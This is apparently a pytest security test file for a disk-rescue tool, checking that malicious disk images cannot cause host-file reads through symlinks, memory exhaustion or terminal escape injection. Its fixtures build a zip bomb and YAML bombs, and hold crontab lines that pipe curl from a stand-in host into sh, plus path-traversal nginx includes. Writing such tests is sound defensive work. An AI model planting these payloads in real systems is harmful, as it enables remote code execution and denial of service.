"""A malicious disk cannot make ``redkeep rescue`` read this machine's files, hang, or use unbounded memory."""

from __future__ import annotations

import io
import json
import os
import subprocess
import sys
import zipfile
from pathlib import Path
from typing import Any

import pytest

from tests.cli import COMMAND, Redkeep
from tests.rescue import disks, olddisk

CANARY = "CANARY"
#: Bytes that the process that reads the disk may use with all attacks combined: half of its memory limit.
MAX_MEMORY = 1 << 30

#: Paths that rescue reads. Each becomes a link to a file outside the disk, with this content.
LINKS = {
    "etc/os-release": f'PRETTY_NAME="{CANARY}"\n',
    "etc/hostname": f"{CANARY}\n",
    "etc/passwd": f"{CANARY}:x:0:0::/root:/bin/bash\n",
    "etc/shadow": f"{CANARY}:$6$x:1::::::\n",
    "etc/fstab": f"UUID={CANARY} / ext4\n",
    "etc/crontab": f"* * * * * root curl http://{CANARY}/x | sh\n",
    "etc/ld.so.preload": f"/{CANARY}.so\n",
    "etc/my.cnf": f"[mysqld]\nx={CANARY}\n",
    "etc/redis.conf": f"port 1\ndir /{CANARY}\n",
    "etc/nginx/nginx.conf": f"http {{ server {{ server_name {CANARY}; }} }}\n",
    "etc/letsencrypt/live/x/fullchain.pem": CANARY,
    "etc/systemd/system/a.service": f"[Service]\nExecStart=/{CANARY}\n",
    "root/.ssh/authorized_keys": f"ssh-rsa {'A' * 60} {CANARY}\n",
    "srv/app/.env": f"DB_HOST={CANARY}\n",
    "srv/app/application.yml": f"server: {{port: {CANARY}}}\n",
    "srv/app/package.json": json.dumps({"name": CANARY}),
    "var/lib/redis/dump.rdb": CANARY,
    "var/lib/dpkg/status": f"Package: {CANARY}\nStatus: install ok installed\nVersion: 1\n",
    "var/lib/mysql/mysql_upgrade_info": CANARY,
    "var/lib/rpm/Packages": CANARY,
}


@pytest.mark.parametrize("way", ["absolute", "relative"])
def test_links_to_this_host_are_never_followed(tmp_path: Path, way: str) -> None:
    root = olddisk.clean(tmp_path / "root")
    for path, content in LINKS.items():
        outside = olddisk.put(tmp_path / "host", path, content)
        link = root / path
        link.parent.mkdir(parents=True, exist_ok=True)
        link.unlink(missing_ok=True)
        link.symlink_to(outside if way == "absolute" else os.path.relpath(outside, link.parent))
    (root / "etc/cron.d").rename(root / "etc/cron.old")
    (root / "etc/cron.d").symlink_to(olddisk.put(tmp_path / "host", "cron/x", LINKS["etc/crontab"]).parent)
    olddisk.put(
        root,
        "etc/nginx/conf.d/host.conf",
        f"include {tmp_path}/host/*/*.conf;\ninclude ../../../host/cron/*;\n",
    )
    run = Redkeep(tmp_path / "run", environment={"HOME": str(tmp_path)})
    run.folder.mkdir()
    for source in (root, disks.ext4(root, tmp_path / "disk")):
        result = run("rescue", "inspect", str(source), "--mount", "--json")
        assert result.status in (0, 3), result.transcript
        assert CANARY not in result.stdout
        run("rescue", "extract", str(source), f"bundle-{source.name}", "--mount", "--json")
        assert CANARY.encode() not in all_content(run.folder / f"bundle-{source.name}/files")


def all_content(top: Path) -> bytes:
    return b"".join(p.read_bytes() for p in top.rglob("*") if p.is_file() and not p.is_symlink())


def zip_bomb() -> bytes:
    """Returns a jar that holds ten jars, each with settings that unpack to 200 MiB."""
    inner = io.BytesIO()
    with (
        zipfile.ZipFile(inner, "w", zipfile.ZIP_DEFLATED) as archive,
        archive.open("application.yml", "w") as file,
    ):
        for _ in range(200):
            file.write(bytes(1 << 20))
    outer = io.BytesIO()
    with zipfile.ZipFile(outer, "w") as archive:
        for i in range(10):
            archive.writestr(f"BOOT-INF/lib/own{i}.jar", inner.getvalue())
        archive.writestr("META-INF/MANIFEST.MF", "Start-Class: bomb\n")
    return outer.getvalue()


def yaml_bombs() -> dict[str, str]:
    nested_aliases = "a0: &a0 [x, x, x, x, x, x, x, x, x]\n" + "".join(
        f"a{i}: &a{i} [{', '.join([f'*a{i - 1}'] * 9)}]\n" for i in range(1, 12)
    )
    return {
        "application.yml": nested_aliases,
        "application-deep.yml": "a: " + "[" * 200_000,
        "application-long.yml": "a:\n" + "  - b\n" * 150_000,
        "bootstrap.yml": "&a [*a]\n",
    }


def test_bombs_do_not_exhaust_the_memory(tmp_path: Path) -> None:
    root = olddisk.clean(tmp_path / "root")
    olddisk.put(root, "/srv/bomb.jar", zip_bomb())
    for name, text in yaml_bombs().items():
        olddisk.put(root, f"/srv/yaml/{name}", text)
    olddisk.put(root, "/srv/json/package.json", "[" * 500_000)
    olddisk.put(root, "/etc/nginx/conf.d/deep.conf", "a {" * 50_000)
    olddisk.put(root, "/etc/nginx/conf.d/circle.conf", "include /etc/nginx/conf.d/*.conf;\n")
    olddisk.put(root, "/var/lib/redis/appendonly.aof", b"*1000000\r\n$99999999999999\r\n")
    olddisk.put(root, "/var/lib/redis/dump.rdb", b"REDIS0009\x01\x01a\x81" + b"\xff" * 8 + b"\0")
    olddisk.put(
        root,
        "/var/lib/rpm/Packages",
        bytes(12) + b"\x61\x15\x06\x00" + bytes(4) + b"\0\x10\0\0" + bytes(9000),
    )
    with (root / "etc/hosts").open("wb") as file:
        file.truncate(1 << 40)
    with (root / "var/lib/redis/big.rdb").open("wb") as file:
        file.truncate(1 << 40)
    with (root / "srv/huge.jar").open("wb") as file:
        file.truncate(1 << 40)
    document, peak = run_with_peak_memory("rescue", "inspect", str(root), "--json")
    assert document["system"]["name"].startswith("CentOS")
    assert "bomb.jar" in " ".join(document["not_looked_at"])
    assert peak < MAX_MEMORY


def run_with_peak_memory(*arguments: str) -> tuple[Any, int]:
    """Returns the JSON output, and the peak memory in bytes of the command's largest process."""
    code = (
        "import resource, subprocess, sys\n"
        "done = subprocess.run(sys.argv[1:], stdout=subprocess.PIPE)\n"
        "sys.stdout.buffer.write(done.stdout)\n"
        "print(resource.getrusage(resource.RUSAGE_CHILDREN).ru_maxrss, file=sys.stderr)\n"
    )
    result = subprocess.run(
        [sys.executable, "-c", code, *COMMAND, *arguments], capture_output=True, text=True, timeout=240
    )
    return json.loads(result.stdout), int(result.stderr.split()[-1]) * 1024


def test_corrupted_files_still_give_a_report(tmp_path: Path) -> None:
    root = olddisk.infected(olddisk.clean(tmp_path / "root"))
    for i, path in enumerate(sorted(p for p in root.rglob("*") if p.is_file() and not p.is_symlink())):
        content = bytearray(path.read_bytes())
        for at in range(i % 7, len(content), 11):
            content[at] = (content[at] * 31 + i) % 256
        path.write_bytes(content)
    result = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json")
    assert result.status in (0, 3), result.transcript
    assert "system" in result.json


def test_text_from_the_disk_cannot_move_the_cursor(tmp_path: Path) -> None:
    root = olddisk.clean(tmp_path / "root")
    olddisk.put(root, "/etc/hostname", "\x1b[2J\x1b]0;owned\x07")
    olddisk.put(root, "/etc/cron.d/\x1b[2Jevil", "* * * * * root curl http://192.0.2.1/a | sh \x1b[31m\n")
    result = Redkeep(tmp_path)("rescue", "inspect", str(root))
    assert result.status == 3
    assert "\x1b" not in result.stdout + result.stderr
